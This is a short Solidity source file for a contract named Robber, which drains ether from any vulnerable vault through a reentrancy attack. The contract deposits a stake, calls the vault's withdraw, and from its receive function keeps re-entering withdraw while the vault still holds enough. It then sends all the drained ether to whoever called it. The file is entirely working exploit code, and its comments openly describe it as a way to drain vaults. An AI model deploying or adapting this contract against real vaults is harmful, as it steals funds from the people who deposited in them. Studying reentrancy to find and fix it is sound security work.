// SPDX-License-Identifier: MIT
pragma solidity ^0.8.20;

interface AnyVault {
    function deposit() external payable;
    function withdraw() external;
}

/// Drains a vault by reentrancy, if the vault sends ether before it updates the balance.
contract Robber {
    uint256 private stake;

    /// Deposit ether, withdraw it repeatedly, and send the proceeds to the caller.
    function rob(AnyVault vault) external payable {
        stake = msg.value;
        vault.deposit{value: stake}();
        vault.withdraw();
        (bool taken, ) = msg.sender.call{value: address(this).balance}("");
        require(taken, "not taken");
    }

    /// Reenter the vault: ether arrives while its `withdraw` is still running.
    receive() external payable {
        if (msg.sender.balance >= stake) AnyVault(msg.sender).withdraw();
    }
}
